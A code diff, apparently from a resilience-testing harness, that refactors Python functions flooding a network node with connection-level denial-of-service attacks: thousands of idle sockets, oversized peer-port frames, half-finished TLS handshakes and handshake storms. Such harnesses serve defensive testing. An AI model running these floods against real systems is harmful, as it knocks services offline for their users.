@@ -1,4 +1,4 @@
-"""Attacks with connections alone, on the port of clients and on that of the other nodes."""
+"""Connection-level attacks on the client port and the peer port."""
 
 from __future__ import annotations
 
@@ -9,103 +9,103 @@ import ssl
 import struct
 import threading
 
-from attacks.target import Target
+from attacks.target import AttackTarget
 
-SPARE = 100
-"""Descriptors that the attacker needs for itself."""
-
-
-def raise_limit() -> int:
-    """So many files this process may open now."""
-    _, most = resource.getrlimit(resource.RLIMIT_NOFILE)
-    resource.setrlimit(resource.RLIMIT_NOFILE, (most, most))
-    return most
+RESERVED_FDS = 100
+"""File descriptors that the attacker reserves for its own use."""
 
 
-class Crowd:
-    """So many connections that stay open, or as many as go."""
+def raise_fd_limit() -> int:
+    """Raise this process's open file limit to the hard limit, and return it."""
+    _, max_fds = resource.getrlimit(resource.RLIMIT_NOFILE)
+    resource.setrlimit(resource.RLIMIT_NOFILE, (max_fds, max_fds))
+    return max_fds
 
-    def __init__(self, target: Target, count: int, port: int | None = None) -> None:
-        most = raise_limit()
-        host, own_port = target.address
+
+class ConnectionSet:
+    """Opens and holds `count` TCP connections to a node, or as many as the file descriptor limit allows."""
+
+    def __init__(self, target: AttackTarget, count: int, port: int | None = None) -> None:
+        max_fds = raise_fd_limit()
+        host, client_port = target.address
         self._target = target
         self._connections: list[socket.socket] = []
-        for _ in range(min(count, most - SPARE)):
+        for _ in range(min(count, max_fds - RESERVED_FDS)):
             try:
-                self._connections.append(socket.create_connection((host, port or own_port), timeout=1.0))
-                target.answered("connection")
+                self._connections.append(socket.create_connection((host, port or client_port), timeout=1.0))
+                target.record("connection")
             except OSError as error:
-                target.answered(type(error).__name__)
+                target.record(type(error).__name__)
 
-    def say(self, words: bytes) -> None:
-        """On each; those that were closed are opened no more."""
+    def broadcast(self, data: bytes) -> None:
+        """Send `data` on every connection. Closed connections are dropped and not reopened."""
         for connection in self._connections[:]:
             try:
-                connection.sendall(words)
+                connection.sendall(data)
             except OSError:
-                self._target.answered("closed")
+                self._target.record("closed")
                 self._connections.remove(connection)
 
 
-def silent_connections(target: Target) -> None:
-    """12,000 connections that never say a word."""
-    target.begin()
-    _crowd = Crowd(target, 12_000)
+def silent_connections(target: AttackTarget) -> None:
+    """Open 12,000 connections that never send anything."""
+    target.wait_for_start()
+    _connections = ConnectionSet(target, 12_000)
     threading.Event().wait()
 
 
-def connections_to_the_peer_port(target: Target) -> None:
-    """12,000 silent connections to the port for the other nodes."""
-    target.begin()
-    _crowd = Crowd(target, 12_000, target.peer_port)
+def connections_to_the_peer_port(target: AttackTarget) -> None:
+    """Open 12,000 idle connections to the peer port."""
+    target.wait_for_start()
+    _connections = ConnectionSet(target, 12_000, target.peer_port)
     threading.Event().wait()
 
 
-def large_frames_to_the_peer_port(target: Target) -> None:
-    """Connections that begin a frame of 200 MB, and send it until they are cut off."""
-    target.begin()
+def large_frames_to_the_peer_port(target: AttackTarget) -> None:
+    """Announce a 200 MB frame on the peer port and send it until disconnected, repeatedly."""
+    target.wait_for_start()
     while True:
         with contextlib.suppress(OSError), contextlib.closing(socket.socket()) as connection:
             connection.connect((target.address[0], target.peer_port))
             connection.sendall(struct.pack(">I", 200_000_000) + bytes(12))
             for _ in range(200):
                 connection.sendall(bytes(1_000_000))
-        target.answered("connection")
+        target.record("connection")
 
 
-def connections_opened_and_closed(target: Target) -> None:
-    """One new connection after another."""
-    target.begin()
+def connections_opened_and_closed(target: AttackTarget) -> None:
+    """Open and close connections as fast as possible."""
+    target.wait_for_start()
     while True:
         with contextlib.suppress(OSError):
             socket.create_connection(target.address).close()
-            target.answered("connection")
+            target.record("connection")
 
 
-def unfinished_tls_handshakes(target: Target) -> None:
-    """12,000 connections that say half of their first word in TLS."""
+def unfinished_tls_handshakes(target: AttackTarget) -> None:
+    """Open 12,000 connections that each send half of a TLS ClientHello."""
     tls = ssl.create_default_context()
-    said = ssl.MemoryBIO()
+    outgoing = ssl.MemoryBIO()
     with contextlib.suppress(ssl.SSLWantReadError):
-        tls.wrap_bio(ssl.MemoryBIO(), said, server_hostname="localhost").do_handshake()
-    hello = said.read()
-    target.begin()
-    crowd = Crowd(target, 12_000)
-    crowd.say(hello[: len(hello) // 2])
+        tls.wrap_bio(ssl.MemoryBIO(), outgoing, server_hostname="localhost").do_handshake()
+    hello = outgoing.read()
+    target.wait_for_start()
+    connections = ConnectionSet(target, 12_000)
+    connections.broadcast(hello[: len(hello) // 2])
     threading.Event().wait()
 
 
-def tls_handshakes(target: Target) -> None:
-    """One handshake after another by 8 threads, each of which costs the node a signature."""
+def tls_handshakes(target: AttackTarget) -> None:
+    """Perform TLS handshakes continuously from 8 threads. Each one costs the node a signature."""
     tls = ssl.create_default_context()
     tls.check_hostname, tls.verify_mode = False, ssl.CERT_NONE
-    target.begin()
+    target.wait_for_start()
 
     def client() -> None:
         while True:
             with contextlib.suppress(OSError), socket.create_connection(target.address) as connection:
                 tls.wrap_socket(connection).close()
-            target.answered("handshake")
+            target.record("handshake")
 
     for _ in range(8):
         threading.Thread(target=client, daemon=True).start()
